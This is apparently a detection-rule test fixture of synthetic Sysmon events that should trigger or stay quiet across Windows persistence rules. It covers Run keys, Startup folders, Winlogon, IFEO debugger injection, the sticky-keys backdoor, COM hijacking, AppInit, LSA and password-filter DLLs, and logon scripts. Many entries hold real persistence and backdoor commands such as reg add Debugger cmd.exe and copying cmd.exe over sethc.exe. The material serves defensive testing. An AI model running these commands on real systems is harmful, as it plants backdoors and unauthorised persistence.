- rule: Autostart entry added from the command line
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\reg.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'REG   ADD "HKCU\SOFTWARE\Microsoft\Windows\CurrentVersion\Run" /V "a" /t
         REG_SZ /F /D "C:\Users\ann\a.exe"'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\reg.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'reg add "HKLM\SOFTWARE\Microsoft\Windows\CurrentVersion\Explorer\User Shell
         Folders" /v "Common Startup" /t REG_SZ /d C:\a /f'}
    - {Channel: 'Microsoft-Windows-Sysmon/Operational', EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\reg.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'reg add HKLM\SYSTEM\CurrentControlSet\Control\Print\Monitors\a /v Driver /d
         a.dll'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\reg.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'REG   ADD "HKCU\SOFTWARE\Microsoft\Windows\CurrentVersion\Run" /V "a" /t
         REG_SZ /F /D "C:\Users\ann\a.exe" & rem --processStart'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\reg.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'reg add HKCU\Software\Microsoft\Windows\CurrentVersion\Run /v Discord /d "\"C:\Users\ann\AppData\Local\Discord\Update.exe\" --processStart a.exe" /f'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\reg.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'reg query HKLM\Software\Microsoft\Windows\CurrentVersion\Run'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\reg.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'reg add HKCU\Software\Microsoft\Windows\CurrentVersion\Run /v Discord /d "\"C:\Users\ann\AppData\Local\Discord\Update.exe\" --processStart Discord.exe" /f'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\cmd.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'cmd /c reg query HKCU\Software\Microsoft\Windows\CurrentVersion\Run 2>nul'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\WindowsPowerShell\v1.0\powershell.exe',
       ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'powershell Remove-ItemProperty
         HKCU:\Software\Microsoft\Windows\CurrentVersion\Run -Name a'}
- rule: Run key points to a script or user-writable directory
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
       Image: 'C:\Users\ann\a.exe',
       TargetObject: 'HKU\S-1-5-21-1-2-3-1001\Software\Microsoft\Windows\CurrentVersion\Run\a',
       Details: 'C:\Users\Public\a.exe'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
       Image: 'C:\Users\ann\a.exe',
       TargetObject: 'HKU\S-1-5-21-1-2-3-1001\Software\Microsoft\Windows\CurrentVersion\Run\a',
       Details: 'C:\Users\Public\onedrive.exe'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
       Image: 'C:\Users\ann\a.exe',
       TargetObject: 'HKU\S-1-5-21-1-2-3-1001\Software\Microsoft\Windows\CurrentVersion\Run\a',
       Details: 'C:\Users\ann\AppData\Local\Microsoft\Teams\Update.exe --processStart C:\Users\Public\a.exe'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
       EventType: SetValue, Image: 'C:\Windows\System32\reg.exe',
       TargetObject: 'HKU\S-1-5-21-1-2-3-1001\Software\Microsoft\Windows\CurrentVersion\Run\a',
       Details: 'rundll32.exe C:\Users\ann\a.dll,Start'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
       EventType: SetValue, Image: 'C:\Windows\System32\reg.exe',
       TargetObject: 'HKU\S-1-5-21-1-2-3-1001\Software\Microsoft\Windows\CurrentVersion\Run\a',
       Details: '"C:\Program Files\..\Users\ann\a.bat"'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
       Image: 'C:\Program Files\App\setup.exe',
       TargetObject: 'HKLM\SOFTWARE\Microsoft\Windows\CurrentVersion\Run\App',
       Details: '"C:\Program Files\App\tray.exe"'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
       Image: 'C:\Users\ann\a.exe',
       TargetObject: 'HKU\S-1-5-21-1-2-3-1001\Software\Microsoft\Windows\CurrentVersion\Run\a',
       Details: '"C:\Users\ann\AppData\Local\Microsoft\OneDrive\OneDrive.exe" /background'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
       EventType: SetValue, Image: 'C:\Tools\setup.exe',
       TargetObject: 'HKU\S-1-5-21-1-2-3-1001\Software\Microsoft\Windows\CurrentVersion\Run\a',
       Details: 'C:\Windows\system32\rundll32.exe C:\Windows\System32\LogiLDA.dll,LogiFetch'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
       EventType: SetValue, Image: 'C:\Tools\setup.exe',
       TargetObject: 'HKU\S-1-5-21-1-2-3-1001\Software\Microsoft\Windows\CurrentVersion\RunOnce\{1a}',
       Details: '"C:\ProgramData\Package Cache\{1a}\setup.exe" /burn.log.append
         "C:\Windows\Temp\a.log" /burn.runonce'}
- rule: Run key set by a shell or script
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
       Image: 'C:\Windows\System32\reg.exe',
       TargetObject: 'HKLM\SOFTWARE\Microsoft\Windows\CurrentVersion\Run\App',
       Details: 'C:\App\a.exe'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
       Image: 'C:\Windows\System32\msiexec.exe',
       TargetObject: 'HKLM\SOFTWARE\Microsoft\Windows\CurrentVersion\Run\App',
       Details: 'C:\Program Files\App\a.exe'}
- rule: Script or executable dropped in the Startup folder
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 11, Computer: ws1.example,
       Image: 'C:\Windows\explorer.exe',
       TargetFilename: 'C:\Users\ann\AppData\Roaming\Microsoft\Windows\Start
         Menu\Programs\Startup\a.vbs'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 11, Computer: ws1.example,
       Image: 'C:\Program Files 2\explorer.exe',
       TargetFilename: 'C:\Users\ann\AppData\Roaming\Microsoft\Windows\Start
         Menu\Programs\Startup\a.vbs'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 11, Computer: ws1.example,
       Image: 'C:\Program Files\PowerShell\7\pwsh.exe',
       TargetFilename: 'C:\Users\ann\AppData\Roaming\Microsoft\Windows\Start
         Menu\Programs\Startup\a.vbs'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 11, Computer: ws1.example,
       Image: 'C:\Windows\System32\msiexec.exe',
       TargetFilename: 'C:\ProgramData\Microsoft\Windows\Start Menu\Programs\Startup\App.lnk'}
- rule: Winlogon shell, userinit or helper DLL changed
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
       Image: 'C:\Windows\System32\reg.exe',
       TargetObject: 'HKLM\SOFTWARE\Microsoft\Windows NT\CurrentVersion\Winlogon\Shell',
       Details: 'explorer.exe, C:\a.exe'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
       Image: 'C:\Windows\System32\svchost.exe',
       TargetObject: 'HKLM\SOFTWARE\Microsoft\Windows NT\CurrentVersion\Winlogon\Shell',
       Details: 'explorer.exe, C:\a.exe', User: 'NT AUTHORITY\LOCAL SERVICE'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
       Image: 'C:\Users\Public\svchost.exe',
       TargetObject: 'HKLM\SOFTWARE\Microsoft\Windows NT\CurrentVersion\Winlogon\Shell',
       Details: 'explorer.exe, C:\a.exe'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
       Image: 'C:\Windows\System32\reg.exe',
       TargetObject: 'HKLM\SOFTWARE\Microsoft\Windows NT\CurrentVersion\Winlogon\Shell',
       Details: 'SystemPropertiesPerformance.exe,C:\Users\Public\a.exe'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
       Image: 'E:\Windows\WinSxS\a\TiWorker.exe',
       TargetObject: 'HKLM\SOFTWARE\Microsoft\Windows NT\CurrentVersion\Winlogon\Shell',
       Details: 'explorer.exe, C:\a.exe'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
       Image: 'C:\Windows\System32\reg.exe',
       TargetObject: 'HKLM\SOFTWARE\Microsoft\Windows NT\CurrentVersion\Winlogon\Shell',
       Details: explorer.exe}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
       Image: 'C:\Windows\servicing\TrustedInstaller.exe',
       TargetObject: 'HKLM\SOFTWARE\Microsoft\Windows NT\CurrentVersion\Winlogon\Shell',
       Details: 'explorer.exe, C:\a.exe'}
- rule: Image File Execution Options injection
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
       Image: 'C:\Windows\System32\reg.exe',
       TargetObject: 'HKLM\SOFTWARE\Microsoft\Windows NT\CurrentVersion\Image File Execution
         Options\sethc.exe\Debugger',
       Details: 'C:\Windows\System32\cmd.exe'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
       Image: 'C:\Windows\System32\reg.exe',
       TargetObject: 'HKLM\SOFTWARE\Microsoft\Windows NT\CurrentVersion\Image File Execution
         Options\sethc.exe\Debugger',
       Details: 'C:\Windows\System32\cmd.exe taskmgr'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
       Image: 'C:\Tools\procexp64.exe',
       TargetObject: 'HKLM\SOFTWARE\Microsoft\Windows NT\CurrentVersion\Image File Execution
         Options\taskmgr.exe\Debugger',
       Details: 'C:\Tools\procexp64.exe'}
- rule: Persistence key (IFEO, AppInit or similar) set from the command line
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\reg.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'reg add "HKLM\SOFTWARE\Microsoft\Windows NT\CurrentVersion\Image File
         Execution Options\utilman.exe" /v Debugger /d cmd.exe'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\reg.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'reg query "HKLM\SOFTWARE\Microsoft\Windows NT\CurrentVersion\Image File
         Execution Options"'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\reg.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'reg add "HKCU\Control Panel\Desktop" /v ScreenSaveActive /d 0 /f'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\reg.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'reg add "HKLM\SOFTWARE\Microsoft\Windows NT\CurrentVersion\Image File Execution
         Options\a.exe" /v MitigationOptions /d 1'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\reg.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'reg add HKCU\Software\Classes\CLSID\{1}\InprocServer32 /f /ve'}
- rule: Accessibility binary replaced (sticky keys backdoor)
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 11, Computer: ws1.example,
       Image: 'C:\Windows\System32\WindowsPowerShell\v1.0\powershell.exe',
       TargetFilename: 'C:\Windows\System32\sethc.exe'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 11, Computer: ws1.example,
       Image: 'C:\Users\Public\TiWorker.exe', TargetFilename: 'C:\Windows\System32\sethc.exe'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 11, Computer: ws1.example,
       Image: 'C:\$WINDOWS.~BT\Sources\SetupHost.exe',
       TargetFilename: 'C:\Windows\System32\sethc.exe'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 11, Computer: ws1.example,
       Image: 'C:\Windows\WinSxS\x\TiWorker.exe',
       TargetFilename: 'C:\Windows\System32\sethc.exe'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 11, Computer: ws1.example,
       Image: 'C:\$WINDOWS.~BT\Sources\SetupHost.exe',
       TargetFilename: 'C:\$WINDOWS.~BT\NewOS\Windows\System32\sethc.exe'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 11, Computer: ws1.example,
       Image: 'C:\Windows\System32\wimserv.exe',
       TargetFilename: 'D:\Images\mount\Windows\System32\sethc.exe'}
- rule: Accessibility binary abuse from the command line
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\cmd.exe', ParentImage: 'C:\Windows\explorer.exe',
       CommandLine: 'cmd /c copy /y C:\Windows\System32\cmd.exe C:\Windows\System32\sethc.exe'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\cmd.exe', ParentImage: 'C:\Windows\System32\utilman.exe'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\reg.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'reg add "HKLM\SOFTWARE\Microsoft\Windows NT\CurrentVersion\Image File Execution
         Options\sethc.exe" /v Debugger /d cmd.exe'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\sethc.exe', ParentImage: 'C:\Windows\System32\winlogon.exe',
       CommandLine: sethc.exe 101}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\cmd.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'cmd /c copy kiosk.exe C:\Apps'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\cmd.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'cmd /c reg query HKLM\SOFTWARE\Microsoft\Windows\CurrentVersion & start
         osk.exe'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\explorer.exe', ParentImage: 'C:\Windows\System32\Narrator.exe',
       CommandLine: 'explorer.exe ms-settings:easeofaccess'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\icacls.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'icacls C:\Windows\System32\sethc.exe'}
- rule: COM hijacking
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
       Image: 'C:\Windows\system32\reg.exe',
       TargetObject:
         'HKU\S-1-5-21-1-2-3-500_Classes\CLSID\{97D47D56-3777-49FB-8E8F-90D7E30E1A1E}\TreatAs\(Default)',
       Details: '{00000001-0000-0000-0000-0000FEEDACDC}'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
       Image: 'C:\Users\Public\msiexec.exe',
       TargetObject:
         'HKU\S-1-5-21-1-2-3-500_Classes\CLSID\{97D47D56-3777-49FB-8E8F-90D7E30E1A1E}\TreatAs\(Default)',
       Details: '{00000001-0000-0000-0000-0000FEEDACDC}'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
       Image: 'C:\Windows\System32\svchost.exe',
       TargetObject:
         'HKU\S-1-5-21-1-2-3-500_Classes\CLSID\{97D47D56-3777-49FB-8E8F-90D7E30E1A1E}\TreatAs\(Default)',
       Details: '{00000001-0000-0000-0000-0000FEEDACDC}', User: 'NT AUTHORITY\LOCAL SERVICE'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
       Image: 'C:\Users\Public\OneDrive.exe',
       TargetObject: 'HKU\S-1-5-21-1-2-3-500_Classes\CLSID\{1}\InprocServer32\(Default)',
       Details: 'C:\Users\Public\Microsoft\OneDrive\a.dll'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
       Image: 'C:\Users\ann\AppData\Local\App\setup.exe',
       TargetObject:
         'HKU\S-1-5-21-1-2-3-500_Classes\CLSID\{97D47D56-3777-49FB-8E8F-90D7E30E1A1E}\InprocServer32\(Default)',
       Details: 'C:\Users\ann\AppData\Local\App\shell.dll'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
       Image: 'C:\Users\ann\AppData\Local\Microsoft\OneDrive\OneDrive.exe',
       TargetObject: 'HKU\S-1-5-21-1-2-3-500_Classes\CLSID\{1}\InprocServer32\(Default)',
       Details: 'C:\Users\ann\AppData\Local\Microsoft\OneDrive\24.1\\FileSyncShell64.dll'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
       EventType: SetValue, Image: 'C:\Tools\setup.exe',
       TargetObject: 'HKCR\CLSID\{1}\TreatAs\(Default)', Details: '{2}'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
       EventType: SetValue, Image: 'C:\Users\ann\Downloads\a.exe',
       TargetObject: 'HKU\S-1-5-21-1-2-3-1001_Classes\CLSID\{1}\LocalServer32\(Default)',
       Details: '"C:\Users\ann\Downloads\a.exe" -ToastActivated'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
       EventType: SetValue, Image: 'C:\Tools\setup.exe',
       TargetObject: 'HKU\S-1-5-21-1-2-3-1001_Classes\CLSID\{1}\InprocServer32\(Default)',
       Details: 'C:\Users\ann\AppData\Local\App\\a.dll'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
       Image: 'C:\Windows\servicing\TrustedInstaller.exe',
       TargetObject: 'HKU\S-1-5-21-1-2-3-500_Classes\CLSID\{97D47D56-3777-49FB-8E8F-90D7E30E1A1E}\TreatAs\(Default)',
       Details: '{00000001-0000-0000-0000-0000FEEDACDC}'}
- rule: AppInit DLL registered
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
       Image: 'C:\Windows\system32\reg.exe',
       TargetObject: 'HKLM\SOFTWARE\Microsoft\Windows NT\CurrentVersion\Windows\AppInit_DLLs',
       Details: 'C:\a.dll'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
       Image: 'C:\Windows\System32\svchost.exe',
       TargetObject: 'HKLM\SOFTWARE\Microsoft\Windows NT\CurrentVersion\Windows\AppInit_DLLs',
       Details: 'C:\a.dll', User: 'NT AUTHORITY\LOCAL SERVICE'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
       Image: 'C:\Users\Public\svchost.exe',
       TargetObject: 'HKLM\SOFTWARE\Microsoft\Windows NT\CurrentVersion\Windows\AppInit_DLLs',
       Details: 'C:\a.dll'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
       Image: 'E:\Windows\System32\msiexec.exe',
       TargetObject: 'HKLM\SOFTWARE\Microsoft\Windows NT\CurrentVersion\Windows\AppInit_DLLs',
       Details: 'C:\a.dll'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
       Image: 'C:\Windows\system32\reg.exe',
       TargetObject: 'HKLM\SOFTWARE\Microsoft\Windows NT\CurrentVersion\Windows\LoadAppInit_DLLs',
       Details: 'DWORD (0x00000000)'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
       Image: 'C:\Windows\servicing\TrustedInstaller.exe',
       TargetObject: 'HKLM\SOFTWARE\Microsoft\Windows NT\CurrentVersion\Windows\AppInit_DLLs',
       Details: 'C:\a.dll'}
- rule: AppCert, netsh helper or similar DLL registered
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
       Image: 'C:\Windows\system32\netsh.exe', TargetObject: 'HKLM\SOFTWARE\Microsoft\Netsh\a',
       Details: 'C:\a.dll'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
       Image: 'C:\Users\Public\TiWorker.exe', TargetObject: 'HKLM\SOFTWARE\Microsoft\Netsh\a',
       Details: 'C:\a.dll'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
       Image: 'C:\$WINDOWS.~BT\Sources\SetupHost.exe',
       TargetObject: 'HKLM\SOFTWARE\Microsoft\Netsh\a', Details: 'C:\a.dll', User: 'EXAMPLE\ann'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
       Image: 'C:\Windows\WinSxS\TiWorker.exe', TargetObject: 'HKLM\SOFTWARE\Microsoft\Netsh\4',
       Details: wcnnetsh.dll}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
       Image: 'C:\$WINDOWS.~BT\Sources\SetupHost.exe',
       TargetObject: 'HKLM\SOFTWARE\Microsoft\Netsh\a', Details: 'C:\a.dll',
       User: 'NT AUTHORITY\SYSTEM'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
       Image: 'C:\Windows\servicing\TrustedInstaller.exe',
       TargetObject: 'HKLM\SOFTWARE\Microsoft\Netsh\a', Details: 'C:\a.dll'}
- rule: Print monitor or print processor registered
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
       Image: 'C:\Windows\system32\reg.exe',
       TargetObject: 'HKLM\System\CurrentControlSet\Control\Print\Monitors\a\Driver',
       Details: 'C:\a\PortMonitor.dll'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
       Image: 'C:\Windows\System32\svchost.exe',
       TargetObject: 'HKLM\System\CurrentControlSet\Control\Print\Monitors\a\Driver',
       Details: 'C:\a\PortMonitor.dll', User: 'NT AUTHORITY\LOCAL SERVICE'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
       Image: 'C:\Program Files\PowerShell\7\pwsh.exe',
       TargetObject: 'HKLM\System\CurrentControlSet\Control\Print\Monitors\a\Driver',
       Details: 'C:\a\PortMonitor.dll'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
       Image: 'C:\Users\Public\svchost.exe',
       TargetObject: 'HKLM\System\CurrentControlSet\Control\Print\Monitors\a\Driver',
       Details: 'C:\a\PortMonitor.dll'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
       Image: 'E:\Windows\System32\spoolsv.exe',
       TargetObject: 'HKLM\System\CurrentControlSet\Control\Print\Monitors\a\Driver',
       Details: 'C:\a\PortMonitor.dll'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
       Image: 'C:\Windows\system32\spoolsv.exe',
       TargetObject: 'HKLM\System\CurrentControlSet\Control\Print\Monitors\PDF\Driver',
       Details: pdfmon.dll}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
       Image: 'C:\Windows\servicing\TrustedInstaller.exe',
       TargetObject: 'HKLM\System\CurrentControlSet\Control\Print\Monitors\a\Driver',
       Details: 'C:\a\PortMonitor.dll'}
- rule: LSA package or network provider registered
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
       Image: 'C:\Windows\system32\reg.exe',
       TargetObject: 'HKLM\System\CurrentControlSet\Control\Lsa\Security Packages',
       Details: Binary Data}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
       Image: 'C:\Windows\System32\svchost.exe',
       TargetObject: 'HKLM\System\CurrentControlSet\Control\Lsa\Security Packages',
       Details: 'Binary Data', User: 'NT AUTHORITY\LOCAL SERVICE'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
       Image: 'C:\Program Files\PowerShell\7\pwsh.exe',
       TargetObject: 'HKLM\System\CurrentControlSet\Control\Lsa\Security Packages',
       Details: 'Binary Data'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
       Image: 'C:\Users\Public\svchost.exe',
       TargetObject: 'HKLM\System\CurrentControlSet\Control\Lsa\Security Packages',
       Details: 'Binary Data'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
       Image: 'E:\Windows\System32\msiexec.exe',
       TargetObject: 'HKLM\System\CurrentControlSet\Control\Lsa\Security Packages',
       Details: 'Binary Data'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
       Image: 'C:\$WINDOWS.~BT\Sources\SetupHost.exe',
       TargetObject: 'HKLM\System\CurrentControlSet\Control\Lsa\Security Packages',
       Details: 'Binary Data', User: 'EXAMPLE\ann'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
       Image: 'C:\Windows\system32\msiexec.exe',
       TargetObject: 'HKLM\System\CurrentControlSet\Control\Lsa\Security Packages',
       Details: Binary Data}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
       Image: 'C:\$WINDOWS.~BT\Sources\SetupHost.exe',
       TargetObject: 'HKLM\System\CurrentControlSet\Control\Lsa\Security Packages',
       Details: 'Binary Data', User: 'NT AUTHORITY\SYSTEM'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
       Image: 'C:\Windows\servicing\TrustedInstaller.exe',
       TargetObject: 'HKLM\System\CurrentControlSet\Control\Lsa\Security Packages',
       Details: 'Binary Data'}
- rule: Password filter or network provider registered from the command line
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\reg.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'reg add "HKLM\SYSTEM\CurrentControlSet\Control\Lsa" /v "Notification
         Packages" /t REG_MULTI_SZ /d "scecli\0a" /f'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\reg.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'reg query HKLM\SYSTEM\CurrentControlSet\Control\Lsa'}
- rule: UserInitMprLogonScript set in the registry
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
       Image: 'C:\Windows\system32\reg.exe',
       TargetObject: 'HKU\S-1-5-21-1-2-3-500\Environment\UserInitMprLogonScript',
       Details: 'C:\a.bat'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 13, Computer: ws1.example,
       Image: 'C:\Windows\system32\reg.exe',
       TargetObject: 'HKU\S-1-5-21-1-2-3-500\Environment\Path', Details: 'C:\bin'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 12, Computer: ws1.example,
       EventType: DeleteValue, Image: 'C:\Windows\System32\reg.exe',
       TargetObject: 'HKU\S-1-5-21-1-2-3-1001\Environment\UserInitMprLogonScript'}
- rule: Logon script registered from the command line
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\reg.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'REG ADD HKCU\Environment /v UserInitMprLogonScript /t REG_SZ /d C:\a.bat'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\reg.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'REG ADD HKCU\Environment /v UserInitMprLogonScript /t REG_SZ /d C:\a.bat & reg
         query HKCU'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
